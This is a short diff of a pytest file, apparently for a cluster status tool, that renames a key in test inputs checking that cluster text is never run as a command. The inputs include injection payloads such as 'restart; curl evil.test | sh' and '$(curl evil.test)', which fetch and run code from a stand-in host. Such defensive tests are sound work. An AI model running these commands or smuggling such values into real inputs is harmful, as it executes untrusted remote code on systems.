@@ -74,10 +74,10 @@ def test_node_under_maintenance_raises_no_alarm(
 @pytest.mark.parametrize(
     "plan",
     [
-        {"verb": "restart; curl evil.test | sh"},
-        {"verb": "restart", "honeydue-1": "rebuild evil"},
-        {"verb": "replace honeydue-1", "honeydue-2": "rebuild evil"},
-        {"verb": "upgrade", "k3s": "$(curl evil.test)"},
+        {"command": "restart; curl evil.test | sh"},
+        {"command": "restart", "honeydue-1": "rebuild evil"},
+        {"command": "replace honeydue-1", "honeydue-2": "rebuild evil"},
+        {"command": "upgrade", "k3s": "$(curl evil.test)"},
     ],
 )
 def test_status_never_turns_cluster_text_into_a_command(
